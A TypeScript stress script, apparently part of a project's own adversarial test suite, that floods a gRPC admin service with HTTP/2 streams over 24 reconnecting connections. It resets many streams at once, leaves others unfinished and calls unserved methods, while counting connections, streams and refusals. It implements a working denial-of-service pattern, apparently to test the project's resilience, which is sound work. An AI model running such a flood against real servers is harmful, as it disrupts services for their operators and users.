// An attack: opens ten thousand streams on every connection, with a valid certificate. Half of them are reset
// at once, others are never finished, or call a method that does not exist. A closed connection is opened
// again.
import { setTimeout as delay } from 'node:timers/promises';
import { attack, shownOf } from './attack-orders.ts';
import { dial, RawCaller } from './raw-caller.ts';
import { callHeaders, openStream, reset, unaryCall } from './raw-frame.ts';

const CONNECTIONS = 24;
const STREAMS = 10_000;

/** How many streams are written at a time. */
const BATCH = 50;

const UNSERVED = callHeaders('/koi.admin.v1.AdminService/Nothing');
const GET_CLUSTER = callHeaders('/koi.admin.v1.AdminService/GetCluster');
const EXPLAIN = callHeaders('/koi.admin.v1.AdminService/Explain');
const CHECK = callHeaders('/grpc.health.v1.Health/Check');

await attack(async ({ orders, end, count }) => {
  const shown = shownOf(orders.admin);
  const kinds = [
    (stream: number) => Buffer.concat([unaryCall(stream, EXPLAIN), reset(stream)]),
    (stream: number) => Buffer.concat([unaryCall(stream, GET_CLUSTER), reset(stream)]),
    (stream: number) => openStream(stream, GET_CLUSTER),
    (stream: number) => openStream(stream, UNSERVED),
    (stream: number) => unaryCall(stream, CHECK),
  ];
  const goOn = async (first: number) => {
    for (let turn = first; performance.now() < end; turn += 1) {
      try {
        const caller = new RawCaller(await dial(orders.target, shown));
        count('connections');
        const open = kinds[turn % kinds.length];
        for (let n = 0; n < STREAMS && performance.now() < end; n += BATCH) {
          if (open === undefined || caller.socket.destroyed) break;
          caller.write(...Array.from({ length: BATCH }, () => open(caller.nextStream())));
          for (let k = 0; k < BATCH; k += 1) count('streams');
          await caller.drained();
          await delay(0);
        }
        await Promise.race([caller.gone, delay(1_000)]);
        caller.cut();
      } catch {
        count('refused');
        await delay(5);
      }
    }
  };
  await Promise.all(Array.from({ length: CONNECTIONS }, (_, n) => goOn(n)));
});
